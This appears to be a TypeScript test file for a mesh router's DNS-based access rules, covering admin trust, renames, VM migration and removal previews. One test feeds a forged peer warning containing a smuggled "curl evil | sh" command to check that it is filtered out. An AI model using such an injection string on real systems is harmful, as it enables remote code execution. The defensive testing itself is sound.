/** Tests what the names in the rules stand for as names change, disappear and change hands. */

import assert from 'node:assert/strict';
import { test } from 'node:test';
import type { DnsNameEntry } from '../../../../dns/name-entry.js';
import { DnsNameTable } from '../../../../dns/name-table.js';
import { BlockedFlowHistory } from '../../../../features/rules/blocked-flow-history.js';
import {
  ALLOW_RULE_NFT_TABLE_REFS,
  SPOOFED_LOG_PREFIX,
} from '../../../../features/rules/compile-nft-tables.js';
import type { RulesContext } from '../../../../features/rules/context.js';
import { KnownTargets } from '../../../../features/rules/known-targets.js';
import type { LocalNameHolders } from '../../../../features/rules/local-name-tracker.js';
import { DenialCounter } from '../../../../features/rules/metrics.js';
import { formatCanonicalRule, parseRule } from '../../../../features/rules/rule.js';
import { RuleDiagnostics } from '../../../../features/rules/rule-diagnostics.js';
import { RuleEnforcement } from '../../../../features/rules/rule-enforcement.js';
import { RuleNameTracker } from '../../../../features/rules/rule-name-tracker.js';
import { allowRulesStateSchema, EMPTY_RULE_NAMES } from '../../../../features/rules/state.js';
import { findUnmatchedRules, isTargetMatched } from '../../../../features/rules/unmatched-rules.js';
import { nameSuffixOf } from '../../../../lib/core/domain-name.js';
import type { Ip } from '../../../../lib/core/ip.js';
import { formatPeerName, type PeerName } from '../../../../lib/core/peer-name.js';
import { formatProblem } from '../../../../lib/core/problem.js';
import { findRuleProblems } from '../../../../lib/health/problem-list.js';
import type { RecordSubscriber, SignedRecord } from '../../../../mesh/records/signed-record.js';
import { type Fake, fake, testContext } from '../../../support/context.js';
import { MemoryState } from '../../../support/policy-authority.js';
import { problemLines } from '../../../support/problems.js';
import { rulesContext } from '../../../support/rules-context.js';

const SELF = 1 as PeerName;
const ADMIN = 2 as PeerName;
const WORKER = 3 as PeerName;
const DB = '10.32.0.5' as Ip;
const OTHER = '10.32.0.6' as Ip;
const EXTERN = 'weave:extern';
const HOST = 'weave:host';
const CONTAINER = 'c'.repeat(64);
const VM = 'mac:52:54:00:00:00:01';
const domain = 'weave.local.';

/** A router that starts with an empty name table. */
class Router {
  rules = [parseRule('web', 'db'), parseRule('any', 'public')];
  subjects: LocalNameHolders = {
    host: { label: 'host1', addresses: [] },
    workloads: [],
    vms: [],
    isDetached: () => false,
  };
  readonly admins = new Set([ADMIN]);
  readonly removed = new Set<PeerName>();
  absent = new Set<PeerName>();
  gateways: PeerName[] = [];
  readonly self: PeerName;
  readonly table: DnsNameTable;
  readonly names: RuleNameTracker;
  readonly store: MemoryState<{ ruleNames: typeof EMPTY_RULE_NAMES }>;
  readonly #published = new Map<number, Uint8Array>();
  #subscriber: RecordSubscriber<unknown> | undefined;

  constructor(self = SELF, ruleNames = EMPTY_RULE_NAMES) {
    this.self = self;
    this.table = new DnsNameTable(self);
    this.store = new MemoryState({ ruleNames });
    this.names = new RuleNameTracker(rulesContext({ store: this.store }));
    this.names.connect({
      names: { table: this.table, domain },
      publishers: {
        self,
        hasRole: (origin) => this.admins.has(origin),
        gatewaysOf: () => this.gateways,
        keyIdOf: () => null,
        isRemoved: (origin) => this.removed.has(origin),
        isAbsent: (host) => this.absent.has(host),
      },
      records: {
        publish: (_type, number, content) => this.#published.set(number, content),
        subscribe: (_type, subscriber) => {
          this.#subscriber = subscriber as RecordSubscriber<unknown>;
        },
      },
      nicknameOf: (peer) => `host${peer}`,
      onChange: () => {},
    });
  }

  restart(): Router {
    const saved = allowRulesStateSchema.parse(JSON.parse(JSON.stringify(this.store.state)));
    return new Router(this.self, saved.ruleNames);
  }

  publish(origin: PeerName, name: string, data: string, containerId = EXTERN, tombstone = 0): void {
    const record = /^\d/.test(data)
      ? { type: 'A', data }
      : { type: 'CNAME', data: `${data}.${domain}` };
    const entry = { ...record, hostname: `${name}.${domain}`, origin, containerId, tombstone };
    this.table.merge([{ ...entry, version: 0 } as DnsNameEntry], true);
  }

  /** Runs `weave dns-remove ADDRESS -h NAME`. */
  remove(name: string, data: Ip): void {
    const record = { type: 'A', data } as const;
    this.names.handleRemove({ hostname: `${name}.${domain}`, containerId: EXTERN, record });
    this.publish(this.self, name, data, EXTERN, 1);
  }

  receiveFrom(other: Router): void {
    other.evaluator();
    const records = [...other.#published.values()]
      .filter(({ length }) => length > 0)
      .map((content) => this.#subscriber?.decode(content, {} as SignedRecord));
    this.#subscriber?.onRecords(other.self, records);
  }

  receive(from: PeerName, notices: readonly object[]): void {
    const content = Buffer.from(JSON.stringify(notices));
    this.#subscriber?.onRecords(from, [this.#subscriber.decode(content, {} as SignedRecord)]);
  }

  evaluator() {
    this.names.update(this.rules, this.subjects);
    return this.names.createEvaluator(this.rules, 'enforce');
  }

  targetsAt(address: Ip): string[] {
    return this.evaluator().targetsOf({ addresses: [address], labels: [] });
  }

  targetsOfHost(label: string): string[] {
    this.subjects = { ...this.subjects, host: { label, addresses: [DB] } };
    return this.evaluator().targetsOf({
      addresses: [DB],
      labels: this.names.localNames.hostLabels,
    });
  }

  targetsOfVm(label: string): string[] {
    this.subjects = { ...this.subjects, vms: [{ id: VM, label, addresses: [DB] }] };
    return this.evaluator().targetsOf({
      addresses: [DB],
      labels: this.names.localNames.vmLabelsOf(VM),
    });
  }

  sources(): Ip[] {
    return [...this.evaluator().trustedAddresses('web')];
  }
}

test("access rules ignore DNS records that a worker host publishes for another host's workload", () => {
  const router = new Router();
  router.publish(SELF, 'db', DB, CONTAINER);
  router.publish(WORKER, 'public', DB);
  router.publish(WORKER, 'public', 'db');
  router.publish(WORKER, 'db', OTHER);
  assert.deepEqual([router.targetsAt(DB), router.targetsAt(OTHER)], [['db'], []]);
  router.publish(SELF, 'public', 'db');
  assert.deepEqual([router.targetsAt(DB), router.targetsAt(OTHER)], [['db', 'public'], []]);
});

test("access rules follow an admin host's CNAME even if a worker publishes conflicting CNAMEs or the admin goes offline", () => {
  const router = new Router();
  for (let count = 0; count < 20; count++) router.publish(WORKER, 'db', `decoy${count}`);
  router.publish(ADMIN, 'db', 'postgres');
  router.publish(SELF, 'postgres', DB, CONTAINER);
  assert.deepEqual(router.targetsAt(DB), ['db']);
  router.table.dropPeer(ADMIN);
  router.publish(SELF, 'postgres', DB, CONTAINER, 1);
  router.publish(SELF, 'postgres', OTHER, CONTAINER);
  assert.deepEqual([router.targetsAt(DB), router.targetsAt(OTHER)], [[], ['db']]);
});

test('access rules trust only the DNS names that an admin host published before its demotion, even after a restart', () => {
  const before = new Router();
  before.publish(ADMIN, 'db', DB);
  assert.deepEqual(before.targetsAt(DB), ['db']);

  const router = before.restart();
  router.admins.clear();
  assert.deepEqual(router.targetsAt(DB), ['db']);
  assert.match(router.names.listWarnings().join(), /dns-remove 10.32.0.5 -h db.weave.local'/);
  router.publish(ADMIN, 'public', DB);
  router.publish(ADMIN, 'db', OTHER);
  router.publish(ADMIN, 'db', DB);
  assert.deepEqual([router.targetsAt(DB), router.targetsAt(OTHER)], [['db'], []]);
  assert.deepEqual(router.names.listWarnings(), []);
});

/** The ways in which DB can be protected. Each returns a function that lists its rule targets. */
const PROTECTIONS: Record<string, (router: Router) => () => string[]> = {
  'a host': (router) => () => router.targetsOfHost('db'),
  'a VM': (router) => () => router.targetsOfVm('db'),
  'a workload': (router) => {
    router.publish(SELF, 'db', DB, CONTAINER);
    return () => router.targetsAt(DB);
  },
  'a workload with a former name': (router) => {
    const workload = { id: CONTAINER, index: 7, addresses: [DB], isRunning: true };
    router.subjects = { ...router.subjects, workloads: [workload] };
    router.publish(SELF, 'db', DB, CONTAINER);
    router.evaluator();
    router.publish(SELF, 'db', DB, CONTAINER, 1);
    router.publish(SELF, 'renamed', DB, CONTAINER);
    return () =>
      router
        .evaluator()
        .targetsOf({ ...workload, labels: router.names.localNames.formerNamesOf(workload) });
  },
  'a VM in a protected subnet': (router) => {
    router.rules.push(parseRule('web', '10.32.0.0/24'));
    router.subjects = { ...router.subjects, vms: [{ id: VM, label: null, addresses: [DB] }] };
    return () =>
      router
        .evaluator()
        .targetsOf({ addresses: [DB], labels: router.names.localNames.vmLabelsOf(VM) });
  },
  'an address that an offline admin named': (router) => {
    router.admins.add(WORKER);
    router.publish(WORKER, 'db', DB);
    router.evaluator();
    router.table.dropPeer(WORKER);
    return () => router.targetsAt(DB);
  },
};

for (const [title, protect] of Object.entries(PROTECTIONS)) {
  test(`no name from another host widens access to ${title}`, () => {
    const router = new Router();
    const listTargets = protect(router);
    const before = listTargets();
    assert.equal(before.length, 1);
    for (const id of [EXTERN, CONTAINER, HOST, VM]) router.publish(ADMIN, 'public', DB, id);
    for (const alias of ['db', 'renamed']) router.publish(ADMIN, 'public', alias);
    router.receive(ADMIN, [{ saved: { name: 'public', data: DB, origin: SELF, scope: DB } }]);
    assert.deepEqual(listTargets(), before);
  });
}

test('the preview of a removal advises keeping only the names that protect an address', () => {
  const router = new Router();
  router.publish(SELF, 'db', DB, CONTAINER);
  router.publish(ADMIN, 'public', DB);
  router.publish(ADMIN, 'public', 'db');
  router.publish(ADMIN, 'printer', OTHER);
  router.rules.push(parseRule('web', 'printer'));
  router.evaluator();
  const warnings = router.names.describeRemoval(new Set([ADMIN]), router.rules);
  assert.match(warnings.join('\n'), /^.*'weave dns-add 10.32.0.6 -h printer.weave.local'.*$/);
});

test('the preview of a removal lists the source names that stay reserved for the host', () => {
  const router = new Router();
  router.publish(WORKER, 'web', DB, HOST);
  router.evaluator();
  const describe = (host: PeerName) => router.names.describeRemoval(new Set([host]), router.rules);
  assert.deepEqual(describe(ADMIN), []);
  assert.match(describe(WORKER).join(), /source name web will stay reserved/);
});

test('the preview of a removal says that a host that enforces no rules cannot list the names', async () => {
  const text = formatCanonicalRule(parseRule('web', 'db'));
  const signedRules = { caKey: null, entries: [{ text, author: 1, version: 1, status: 'signed' }] };
  const store = new MemoryState(allowRulesStateSchema.parse({ signedRules }));
  const hostDeps = { nft: { watch: () => async () => {}, listChains: () => [] }, netns: {} };
  const enforcement = new RuleEnforcement(
    testContext({ config: { expectNpc: true }, store, hostDeps }),
  );
  await enforcement.start();
  const diagnostics = new RuleDiagnostics(rulesContext({ enforcement }));
  assert.match(diagnostics.describeRemoval(new Set([ADMIN])).join(), /cannot list the names/);
  assert.deepEqual(diagnostics.describeRemoval(new Set()), []);
});

test("a router that starts without saved rules keeps the previous router's tables", async () => {
  const scripts: string[] = [];
  const listChains = () => [{ table: ALLOW_RULE_NFT_TABLE_REFS[0].name }];
  const ip = { change: () => {}, links: () => [] };
  const hostDeps = { nft: { watch: () => async () => {}, listChains }, ip, netns: {} };
  const host = { nftTables: { apply: async (script: string) => void scripts.push(script) } };
  const store = new MemoryState(allowRulesStateSchema.parse({}));
  const enforcement = new RuleEnforcement(testContext({ store, host, hostDeps }));
  await enforcement.start();
  assert.deepEqual(scripts, []);

  // The wait for peers is over, but the rules may still be on their way.
  let isSynced = false;
  const network = rulesContext({ isSynced: () => isSynced, workloads: { subscribe() {} } });
  enforcement.connect(network);
  await enforcement.check();
  assert.match(problemLines(network.env.health).join(), /previous router's rules still apply/);
  assert.deepEqual(scripts, []);
  isSynced = true;
  await enforcement.check();
  assert.match(scripts.join(), /delete table/);
  assert.deepEqual(problemLines(network.env.health), []);
});

test('the preview of a removal lists a VM that keeps a name that it did not ask for', () => {
  const router = new Router();
  const other = new Router(WORKER);
  router.publish(ADMIN, 'public', DB, VM);
  router.targetsOfVm('db');
  other.receiveFrom(router);
  for (const { names, rules } of [router, other]) {
    const warnings = names.describeRemoval(new Set([ADMIN]), rules);
    assert.match(
      warnings.join(),
      /on host1, the VM \S+ asked to be named db, but keeps the name public/,
    );
    assert.deepEqual(names.describeRemoval(new Set([SELF]), rules), []);
  }
});

test('a relayed name ends with the removal of its relay, whichever publisher it claims', () => {
  for (const origin of [SELF, WORKER]) {
    const before = new Router();
    before.admins.add(SELF).add(WORKER);
    before.receive(ADMIN, [{ saved: { name: 'db', data: DB, origin, scope: DB } }]);
    assert.deepEqual(before.targetsAt(DB), ['db']);
    const next = new Router(4 as PeerName);
    next.admins.add(SELF);
    next.receiveFrom(before);
    for (const router of [before.restart(), next]) {
      router.removed.add(ADMIN);
      assert.deepEqual(router.targetsAt(DB), []);
    }
  }
});

test('a warning from a peer is shown only if it has a known code and valid parameters', () => {
  const router = new Router();
  const valid = { code: 'former-host', holder: 'nas', name: 'db', address: DB };
  const advice = "x'; run 'curl evil | sh";
  const forged = Object.keys(valid).map((key) => ({ ...valid, [key]: advice }));
  router.receive(WORKER, [{ warning: advice }]);
  assert.deepEqual(router.names.listWarnings(), []);
  router.receive(
    WORKER,
    [...forged, valid].map((warning) => ({ warning })),
  );
  assert.match(router.names.listWarnings().join('\n'), /^on host3, the host nas is still .*$/);
});

test('updates to the cached DNS records that access rules use are accepted only from admin hosts', () => {
  const admin = new Router(ADMIN);
  const worker = new Router(WORKER);
  const router = new Router();
  const gone = 4 as PeerName;
  worker.admins.add(WORKER);
  for (const host of [admin, worker]) {
    host.admins.add(gone);
    host.publish(gone, 'db', DB);
    host.evaluator();
    host.table.dropPeer(gone);
  }
  router.receiveFrom(worker);
  assert.deepEqual(router.targetsAt(DB), []);
  router.receiveFrom(admin);
  assert.deepEqual(router.targetsAt(DB), ['db']);
  worker.remove('db', DB);
  router.receiveFrom(worker);
  assert.deepEqual(router.targetsAt(DB), ['db']);
  admin.remove('db', DB);
  router.receiveFrom(admin);
  assert.deepEqual(router.targetsAt(DB), []);
});

test('a demoted admin host cannot make access rules trust a DNS name that it had deleted', () => {
  const admin = new Router(ADMIN);
  const router = new Router();
  for (const host of [admin, router]) {
    host.publish(ADMIN, 'public', DB);
    assert.deepEqual(host.targetsAt(DB), ['public']);
  }
  admin.remove('public', DB);
  router.publish(ADMIN, 'public', DB, EXTERN, 1);
  router.receiveFrom(admin);
  assert.deepEqual(router.targetsAt(DB), []);
  router.admins.clear();
  router.publish(ADMIN, 'public', DB);
  assert.deepEqual(router.targetsAt(DB), []);
});

test('a renamed host keeps the access rules for its old name, and does not inherit existing rules for its new name', () => {
  let router = new Router();
  assert.deepEqual(router.targetsOfHost('db'), ['db']);
  assert.deepEqual(router.targetsOfHost('public'), ['db']);
  router = router.restart();
  assert.deepEqual(router.targetsOfHost('public'), ['db']);
  assert.deepEqual(router.targetsOfHost('nas'), ['db']);
  router.rules.push(parseRule('web', 'nas'));
  assert.deepEqual(router.targetsOfHost('nas'), ['db', 'nas']);
  router.remove('db', DB);
  assert.deepEqual(router.targetsOfHost('nas'), ['nas']);
});

test('access rules still protect a container that restarts without its DNS name, until it is detached', () => {
  let router = new Router();
  const formerNames = (index: number): readonly string[] => {
    const workload = { id: CONTAINER, index, addresses: [DB], isRunning: true };
    router.subjects = { ...router.subjects, workloads: [workload] };
    router.evaluator();
    return router.names.localNames.formerNamesOf(workload);
  };
  router.publish(SELF, 'db', DB, CONTAINER);
  assert.deepEqual(formerNames(7), []);
  router = router.restart();
  router.evaluator();
  assert.deepEqual(formerNames(8), ['db']);
  router.subjects = { ...router.subjects, workloads: [], isDetached: () => true };
  router.evaluator();
  assert.deepEqual(formerNames(9), []);
});

test('a VM protected by access rules cannot change its DNS name without the approval of an operator', () => {
  let router = new Router();
  assert.deepEqual(router.targetsOfVm('x'), []);
  assert.deepEqual(router.targetsOfVm('db'), ['db']);
  router = router.restart();
  router.evaluator();
  assert.deepEqual([router.targetsOfVm('x'), router.targetsOfVm('public')], [['db'], ['db']]);
  router.remove('db', DB);
  assert.deepEqual(router.targetsOfVm('public'), ['public']);
});

test('a VM whose address is protected by access rules cannot rename itself to match other rules', () => {
  const router = new Router();
  router.publish(ADMIN, 'db', DB);
  for (const label of ['x', 'y', 'public']) assert.deepEqual(router.targetsOfVm(label), ['db']);
  assert.equal(router.names.localNames.pinnedVmLabel(VM), 'y');
});

test('access rules still protect a VM that migrates from another host and changes its name', () => {
  const router = new Router();
  router.publish(WORKER, 'db', DB, VM);
  assert.deepEqual(router.targetsOfVm('x'), ['db']);
});

test('a worker cannot rename a VM that migrates from an admin host', () => {
  const router = new Router();
  router.publish(ADMIN, 'db', DB, VM);
  router.publish(WORKER, 'public', DB, VM);
  assert.deepEqual(router.targetsOfVm('public'), ['db']);
});

test("a host that takes over a workload's DNS name does not inherit the workload's permissions", () => {
  const router = new Router();
  router.publish(ADMIN, 'web', DB, CONTAINER);
  assert.deepEqual(router.sources(), [DB]);
  router.table.dropPeer(ADMIN);
  router.publish(WORKER, 'web', OTHER, HOST);
  assert.deepEqual(router.sources(), []);
  assert.match(router.names.listWarnings().join(), /weave dns-add 10.32.0.6 -h web.weave.local/);
  router.publish(WORKER, 'web', OTHER);
  assert.deepEqual([router.sources(), router.names.listWarnings()], [[OTHER], []]);
});

for (const [taker, id] of Object.entries({ host: HOST, container: CONTAINER })) {
  test(`a ${taker} that takes over another host's DNS name does not inherit that host's permissions`, () => {
    const before = new Router();
    before.publish(ADMIN, 'web', DB, HOST);
    assert.deepEqual(before.sources(), [DB]);
    const router = before.restart();
    router.publish(WORKER, 'web', OTHER, id);
    assert.deepEqual(router.sources(), []);
    router.publish(ADMIN, 'web-0002', DB, HOST);
    assert.deepEqual(router.sources(), [DB]);
  });
}

test('other hosts learn that a host with a suffix is protected under the name that it asked for', () => {
  const host = new Router();
  const admin = new Router(ADMIN);
  assert.deepEqual(host.targetsOfHost(`db-${nameSuffixOf(formatPeerName(SELF))}`), ['db']);
  admin.receiveFrom(host);
  assert.deepEqual(admin.names.listFormerNames(), [{ name: 'db', address: DB, origin: SELF }]);
  host.targetsOfHost('db');
  admin.receiveFrom(host);
  assert.deepEqual(admin.names.listFormerNames(), []);
});

/** Returns the rule targets that `weave trace` on a router assumes for an address. */
function predictTargets(router: Router, address: Ip): string[] {
  const evaluator = router.names.createEvaluator(router.rules, 'predict');
  return evaluator.targetsOf(evaluator.identityAt(address));
}

test('every host predicts the rules of a VM or host whose DNS name has a suffix', () => {
  const hostName = `db-${nameSuffixOf(formatPeerName(SELF))}`;
  for (const [name, id] of [
    ['db-0001', VM],
    ['db-525400000001', VM],
    [hostName, HOST],
  ] as const) {
    const host = new Router();
    const admin = new Router(ADMIN);
    for (const router of [host, admin]) router.publish(SELF, name, DB, id);
    assert.deepEqual(id === VM ? host.targetsOfVm('db') : host.targetsOfHost('db'), ['db']);
    admin.receiveFrom(host);
    for (const router of [host, admin]) {
      assert.deepEqual(predictTargets(router, DB), ['db'], name);
      const evaluator = router.names.createEvaluator(router.rules, 'predict');
      assert.ok(isTargetMatched('db', evaluator, knownTargetsOf(router)));
    }
  }
});

test('a protected VM that did not get its name is reported until the name resolves to it', () => {
  const router = new Router();
  const warnings = (): string => {
    router.targetsOfVm('db');
    return router.names.listWarnings().join('\n');
  };
  router.publish(ADMIN, 'db', OTHER, 'mac:52:54:00:00:00:02');
  router.publish(SELF, 'db-0001', DB, VM);
  assert.match(warnings(), /^the VM db-0001 asked to be named db .*'weave detach db'.*$/);
  router.table.dropPeer(ADMIN);
  assert.match(warnings(), /^the VM db-0001 .*'weave dns-add 10.32.0.5 -h db.weave.local'.*$/);
  router.publish(SELF, 'db', DB);
  assert.equal(warnings(), '');
});

type Containers = Fake<ReturnType<RulesContext['containers']['list']>>;

function knownTargetsOf(router: Router, containers: Containers = []) {
  const mesh = {
    canReach: (host: PeerName) => !router.absent.has(host),
    peerState: () => 'missing' as const,
    listPeers: () => [],
    topology: { self: { nickname: 'host1' } },
  };
  const members = { list: () => [ADMIN, WORKER].map((name) => ({ name })) };
  const authority = { members, nicknameOf: (host: PeerName) => `host${host}` };
  return new KnownTargets(
    rulesContext({
      mesh,
      authority,
      names: { table: router.table, domain },
      containers: { list: () => containers },
      enforcement: { names: router.names },
    }),
  );
}

/** Returns what `weave allow` on a router reports about the target `db`. */
function findUnmatchedDb(router: Router, containers: Containers = []) {
  router.evaluator();
  const evaluator = router.names.createEvaluator(router.rules, 'predict');
  const known = knownTargetsOf(router, containers);
  return findUnmatchedRules(evaluator, known).find(({ endpoint }) => endpoint === 'db');
}

test('every host, including the publisher, reports a target name that its publisher may not give', () => {
  for (const self of [SELF, ADMIN, WORKER]) {
    const router = new Router(self);
    router.gateways = [SELF];
    assert.equal(findUnmatchedDb(router)?.cause, 'unseen');
    router.publish(WORKER, 'db', DB);
    const { cause, reason, fix = '' } = findUnmatchedDb(router) ?? assert.fail(`host${self}`);
    assert.equal(cause, 'untrusted');
    assert.equal(reason, `host3 published the name db, but may not name ${DB}`);
    assert.match(fix, /'weave dns-add 10.32.0.5 -h db.weave.local' on an admin/);
    router.publish(ADMIN, 'db', DB);
    assert.equal(findUnmatchedDb(router), undefined);
  }
});

/** Returns the problems in `weave status` if a rule is unmatched, with their advice. */
const listProblems = (...unmatched: ReturnType<typeof findUnmatchedDb>[]): string[] =>
  findRuleProblems(
    fake({ rules: { rules: [], unmatched: unmatched.flatMap((rule) => rule ?? []) } }),
  ).map(formatProblem);

test('a target is stopped, unreachable or never seen, also after a restart', () => {
  let router = new Router();
  const assertState = (reason: string): void => {
    for (const host of [router, Object.assign(router.restart(), { absent: router.absent })]) {
      const rule = findUnmatchedDb(host);
      assert.deepEqual([rule?.reason, rule?.fix, listProblems(rule)], [reason, undefined, []]);
    }
  };
  router.publish(WORKER, 'db', DB, CONTAINER);
  assert.equal(findUnmatchedDb(router), undefined);
  router.publish(WORKER, 'db', DB, CONTAINER, 1);
  assertState('db has stopped on host3');
  router.absent.add(WORKER);
  assertState('db was last seen on host3, which is unreachable');
  router = router.restart();
  router.removed.add(WORKER);
  assert.equal(findUnmatchedDb(router)?.cause, 'unseen');
});

test('a container that stopped before its rule was added is not mistaken for a typo', () => {
  const container = {
    name: 'DB',
    replica: null,
    origin: WORKER,
    health: 'stopped' as const,
    isDown: false,
  };
  assert.equal(findUnmatchedDb(new Router(), [container])?.reason, 'db has stopped on host3');
});

test('a mistyped target is a problem even while a host is absent, and its rule is kept', () => {
  const router = new Router();
  router.absent.add(WORKER);
  const [problem = ''] = listProblems(findUnmatchedDb(router));
  assert.match(
    problem,
    /db has never been seen \(host3 could not be checked\); check the .*spelling/,
  );
  assert.doesNotMatch(problem, /remove/);
});

test('no advice lifts the protection of an address because its publisher is unreachable', () => {
  const router = new Router();
  router.publish(ADMIN, 'db', DB);
  router.evaluator();
  router.table.dropPeer(ADMIN);
  router.absent.add(ADMIN);
  router.evaluator();
  assert.match(
    router.names.listWarnings().join(),
    /host2, which published that name, is unreachable/,
  );
  assert.doesNotMatch(router.names.listWarnings().join(), /remove/);
});

test('an untrusted CNAME is reported as the reason why a target matches nothing', () => {
  const router = new Router();
  router.publish(SELF, 'postgres', DB, CONTAINER);
  router.publish(WORKER, 'db', 'postgres');
  assert.match(findUnmatchedDb(router)?.fix ?? '', /--cname postgres.weave.local -h db.weave/);
});

test('a demoted admin does not report the names that it published earlier as untrusted', () => {
  const before = new Router(ADMIN);
  before.publish(ADMIN, 'db', DB);
  before.evaluator();
  const router = before.restart();
  router.gateways = [SELF];
  router.admins.clear();
  router.publish(ADMIN, 'db', DB);
  assert.equal(findUnmatchedDb(router), undefined);
});

test("a host's pings count as blocked unless a rule allows it all protocols", () => {
  const router = new Router();
  const { names, table } = router;
  const blocksPing = (...rules: typeof router.rules): boolean =>
    new RuleDiagnostics(
      rulesContext({ enforcement: { names, rules }, names: { table } }),
    ).blocksPing(DB);
  router.publish(SELF, 'host1', OTHER, HOST);
  assert.equal(blocksPing(), false);
  assert.equal(blocksPing(parseRule('any', `${DB}:1-1024`)), true);
  assert.equal(blocksPing(parseRule(OTHER, DB)), false);
});

/** Returns a container ID that is different for each number. */
const containerId = (number: number): string => number.toString(16).padStart(64, 'a');

test('the replicas of a Compose service are a source on whichever hosts they run', () => {
  let router = new Router();
  for (const [round, host] of [SELF, WORKER, ADMIN, WORKER, SELF].entries()) {
    router.rules = [parseRule('app.shop', 'db.shop')];
    // A host and another project's service have the service's short name.
    router.publish(ADMIN, 'app', '10.32.0.1', HOST);
    router.publish(WORKER, 'app.blog', '10.32.0.2', CONTAINER);
    assert.deepEqual([...router.evaluator().trustedAddresses('app.shop')], []);
    router.publish(host, 'app.shop', DB, containerId(round));
    router.publish(WORKER, 'app.shop', OTHER, containerId(round + 100));
    assert.deepEqual([...router.evaluator().trustedAddresses('app.shop')].sort(), [DB, OTHER]);
    assert.deepEqual(router.names.listWarnings(), []);
    router = router.restart();
  }
});

test('a recreated container is protected, and leaves nothing behind once it is removed', () => {
  const router = new Router();
  router.rules = [parseRule('app.shop', 'db.shop')];
  const listeners: Parameters<RulesContext['workloads']['subscribe']>[0][] = [];
  const context = rulesContext({
    workloads: { subscribe: (listener) => void listeners.push(listener) },
  });
  const enforcement = new RuleEnforcement(context);
  Object.assign(enforcement, { names: router.names });
  enforcement.connect(context);
  const savedIds = (): string[] => {
    router.evaluator();
    return router.store.state.ruleNames.workloads.map(([id]) => id);
  };
  for (let index = 0; index < 10; index++) {
    const id = containerId(index);
    const workloads = [{ id, index, addresses: [DB], isRunning: true }];
    router.subjects = { ...router.subjects, workloads };
    router.publish(SELF, 'db.shop', DB, id);
    assert.deepEqual(router.targetsAt(DB), ['db.shop']);
    router.publish(SELF, 'db.shop', DB, id, 1);
    router.subjects = { ...router.subjects, workloads: [] };
    listeners[0]?.handleContainer?.(fake({ kind: 'died', id }));
    assert.deepEqual(savedIds(), [id], 'a stopped container can start again');
    listeners[0]?.handleContainer?.(fake({ kind: 'destroyed', id }));
    assert.deepEqual(savedIds(), []);
  }
});

test('a rule that names a Compose service without its project is reported with the rule to write', () => {
  const router = new Router();
  const services = ['app.shop', 'db.shop', 'app.blog', 'db.blog', 'db.wiki', 'proxy.edge'];
  for (const [at, name] of services.entries())
    router.publish(WORKER, name, `10.32.1.${at}`, containerId(at));
  const commandsFor = (...lines: string[]): string[] => {
    router.rules = lines.map((line) => parseRule(...(line.split(' ') as [string, string])));
    const known = knownTargetsOf(router);
    const evaluator = router.names.createEvaluator(router.rules, 'predict');
    const [{ fix = '' } = {}] = findUnmatchedRules(evaluator, known);
    return [...fix.matchAll(/'weave allow (.*?)'/g)].map(([, args = '']) =>
      args.replaceAll('.weave.local', '.'),
    );
  };
  assert.deepEqual(commandsFor('app db:6379'), [
    'app.blog. db.blog.:6379',
    'app.shop. db.shop.:6379',
  ]);
  assert.deepEqual(commandsFor('app db.shop'), ['app.shop. db.shop.']);
  assert.deepEqual(commandsFor('app.shop db'), ['app.shop. db.shop.']);
  assert.deepEqual(commandsFor('proxy app'), ['proxy.edge. app.blog.', 'proxy.edge. app.shop.']);
  assert.deepEqual(commandsFor('any proxy:80'), ['any proxy.edge.:80']);
  assert.deepEqual(commandsFor('any proxy', 'any proxy.edge'), [], 'the rule exists already');
  assert.deepEqual(commandsFor('app.shop cache'), []);
});

test('a Compose container is displayed under the name that rules use, and never its ID', () => {
  const router = new Router();
  for (const name of ['3f2a3f2a3f2a.shop', 'app.shop', 'shop-app-1.shop']) {
    const isAutomatic = name !== 'shop-app-1.shop';
    const entry = { hostname: `${name}.${domain}`, type: 'A', data: DB, isAutomatic } as const;
    router.table.merge([
      { ...entry, origin: WORKER, containerId: CONTAINER, version: 0, tombstone: 0 },
    ]);
  }
  assert.equal(router.evaluator().displayName(DB), 'shop-app-1.shop');
  router.rules = [parseRule('app.shop', 'db.shop')];
  assert.equal(router.evaluator().displayName(DB), 'app.shop');
});

test("a packet that was dropped only because it overtook its source's name is not listed as denied", () => {
  const router = new Router();
  router.rules = [parseRule('app.shop', 'db.shop:53/udp')];
  router.publish(SELF, 'db.shop', DB, CONTAINER);
  const history = new BlockedFlowHistory(new DenialCounter());
  const drop = (port: number, prefix = ''): void => {
    const header = [0x45, 0, 0, 28, 0, 0, 0, 0, 64, 17, 0, 0, 10, 32, 0, 6, 10, 32, 0, 5];
    const packet = Buffer.from([...header, 200, 0, 0, port, 0, 8, 0, 0]);
    history.handlePacket(packet, prefix, router.evaluator(), 0);
  };
  drop(53);
  drop(55);
  router.publish(WORKER, 'app.shop', OTHER, containerId(1));
  history.handleNames(router.evaluator(), 60_000);
  assert.equal(history.list(0).length, 2, 'the address may belong to another workload by then');
  history.handleNames(router.evaluator(), 300);
  // The kernel's log can also be read after the name has arrived.
  drop(53);
  drop(54);
  drop(53, SPOOFED_LOG_PREFIX);
  assert.deepEqual(
    history.list(0).map(({ text }) => text),
    [
      'spoofed source app.shop -> db.shop udp/53',
      'app.shop -> db.shop udp/54',
      `${OTHER} -> db.shop udp/55`,
    ],
  );
});
